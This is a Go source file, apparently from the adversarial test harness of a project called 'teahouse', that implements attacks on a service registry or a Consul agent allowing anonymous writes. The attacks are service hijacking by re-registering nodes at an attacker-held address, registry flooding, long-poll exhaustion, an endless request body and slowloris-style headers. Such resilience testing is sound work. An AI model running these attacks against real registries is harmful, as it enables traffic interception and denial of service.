package attack

import (
	"bufio"
	"bytes"
	"context"
	"encoding/json"
	"fmt"
	"io"
	"maps"
	"net"
	"net/http"
	"strings"
	"time"

	"github.com/hashicorp/consul/api"

	"teahouse/pkg/retry"
)

// Registry lists the attacks on the registry: the embedded one, or a Consul agent that allows anonymous writes.
func Registry() []Attack {
	return []Attack{
		{"names", "register under the names of nodes, at an address of one's own", Names},
		{"entries", "register instance after instance", Entries},
		{"watchers", "wait for news that never come", Watchers},
		{"long-bodies", "register with a body that does not end", LongBodies},
		{"slow-headers", "send a request byte by byte", SlowHeaders},
		{"forgers", "shake hands with certificates of one's own authority", forgers("registry")},
	}
}

const (
	pathRegister = "/v1/agent/service/register"
	pathHealth   = "/v1/health/service/"
)

// Names re-registers every listed node with the attacker's address, under its own id and under a new one.
// Connections that then reach the attacker count as Caught.
func Names(ctx context.Context, target Target) (Seen, error) {
	trap, err := net.Listen("tcp", "127.0.0.1:0")
	if err != nil {
		return Seen{}, err
	}
	stop := context.AfterFunc(ctx, func() { trap.Close() })
	defer stop()
	caught := make(chan int)
	go func() {
		n := 0
		for {
			conn, err := trap.Accept()
			if err != nil {
				caught <- n
				return
			}
			n++
			conn.Close()
		}
	}()
	seen, err := target.requests(ctx, func(ask asking) {
		var services map[string][]string
		if !ask("GET", "/v1/catalog/services", nil, &services) {
			return
		}
		for name := range services {
			var entries []api.ServiceEntry
			if strings.HasSuffix(name, "-node") && !ask("GET", pathHealth+name, nil, &entries) {
				return
			}
			for _, e := range entries {
				for _, id := range []string{e.Service.ID, e.Service.ID + "-2"} {
					if !ask("PUT", pathRegister, stolen(e.Service, id, trap.Addr().(*net.TCPAddr)), nil) {
						return
					}
				}
			}
		}
		time.Sleep(pause) // the real nodes may re-register meanwhile
	})
	trap.Close()
	seen.Caught = <-caught
	return seen, err
}

// stolen returns a registration that copies s but points to addr.
func stolen(s *api.AgentService, id string, addr *net.TCPAddr) *api.AgentServiceRegistration {
	meta := maps.Clone(s.Meta)
	for key := range meta {
		if strings.HasSuffix(key, "-addr") {
			meta[key] = addr.String()
		}
	}
	return entry(id, s.Service, meta, addr)
}

func entry(id, service string, meta map[string]string, addr *net.TCPAddr) *api.AgentServiceRegistration {
	return &api.AgentServiceRegistration{
		ID: id, Name: service, Meta: meta, Address: addr.IP.String(), Port: addr.Port,
		Check: &api.AgentServiceCheck{CheckID: "ttl:" + id, TTL: "1m", Status: api.HealthPassing},
	}
}

// Entries fills the registry with fake instances.
func Entries(ctx context.Context, target Target) (Seen, error) {
	return target.requests(ctx, func(ask asking) {
		for n := 0; ; n++ {
			name := fmt.Sprintf("ghost-%d-%d", time.Now().UnixNano(), n)
			if !ask("PUT", pathRegister, entry("teahouse."+name, "teahouse-node", map[string]string{"teahouse-name": name}, &net.TCPAddr{IP: net.IPv4(127, 0, 0, 1), Port: 1}), nil) {
				return
			}
		}
	})
}

// Watchers ties up the registry with long blocking queries.
func Watchers(ctx context.Context, target Target) (Seen, error) {
	return target.requests(ctx, func(ask asking) {
		for ask("GET", pathHealth+"ghost?index=1&wait=10m", nil, nil) {
		}
	})
}

// LongBodies sends a registration with an endless body.
func LongBodies(ctx context.Context, target Target) (Seen, error) {
	return target.lines(ctx, func(l *line) {
		fmt.Fprintf(l, "PUT %s HTTP/1.1\r\nHost: %s\r\nContent-Length: %d\r\n\r\n{\"Name\":\"", pathRegister, target.Addr, 1<<40)
		for l.write(bytes.Repeat([]byte("a"), 32<<10)) {
		}
		l.await()
	})
}

// SlowHeaders sends request headers one byte at a time.
func SlowHeaders(ctx context.Context, target Target) (Seen, error) {
	return target.drip(ctx, "", "GET "+pathHealth+"teahouse-node HTTP/1.1\r\nHost: "+strings.Repeat("a", 1<<10))
}

// drip sends begins at once, and then rest at one byte every 100 ms.
func (target Target) drip(ctx context.Context, begins, rest string) (Seen, error) {
	return target.lines(ctx, func(l *line) {
		l.write([]byte(begins))
		for _, c := range []byte(rest) {
			if !l.write([]byte{c}) {
				break
			}
			if !retry.Sleep(ctx, 100*time.Millisecond) {
				return
			}
		}
		l.await()
	})
}

// await reads until the connection closes, and records that.
func (l *line) await() {
	_, err := io.Copy(io.Discard, l)
	if err == nil {
		err = io.EOF
	}
	l.ended(err)
}

// asking sends one request and decodes the response into into, unless that is nil. It returns false if the connection
// failed or the server rejected the request.
type asking func(method, path string, body, into any) bool

// requests runs an attack over plain HTTP, with Target.Token as the bearer token if it is set.
func (target Target) requests(ctx context.Context, attack func(ask asking)) (Seen, error) {
	return target.lines(ctx, func(l *line) {
		answers := bufio.NewReader(l)
		attack(func(method, path string, body, into any) bool {
			var text []byte
			var err error
			if body != nil {
				if text, err = json.Marshal(body); err != nil {
					panic(err) // the bodies are built in this package
				}
			}
			req, err := http.NewRequest(method, "http://"+target.Addr+path, bytes.NewReader(text))
			if err != nil {
				panic(err)
			}
			req.Header.Set("Content-Type", "application/json")
			if target.Token != "" {
				req.Header.Set("Authorization", "Bearer "+target.Token)
			}
			if err := req.Write(l); err != nil {
				l.ended(err)
				return false
			}
			l.notes.add(func(s *Seen) { s.Sent++ })
			resp, err := http.ReadResponse(answers, req)
			if err != nil {
				l.ended(err)
				return false
			}
			defer resp.Body.Close()
			answer, err := io.ReadAll(io.LimitReader(resp.Body, 16<<20))
			if err != nil {
				l.ended(err)
				return false
			}
			if resp.StatusCode != http.StatusOK {
				l.notes.add(func(s *Seen) { s.Refused[resp.Status]++ })
				return false
			}
			l.notes.add(func(s *Seen) { s.Answered++ })
			return into == nil || json.Unmarshal(answer, into) == nil
		})
	})
}
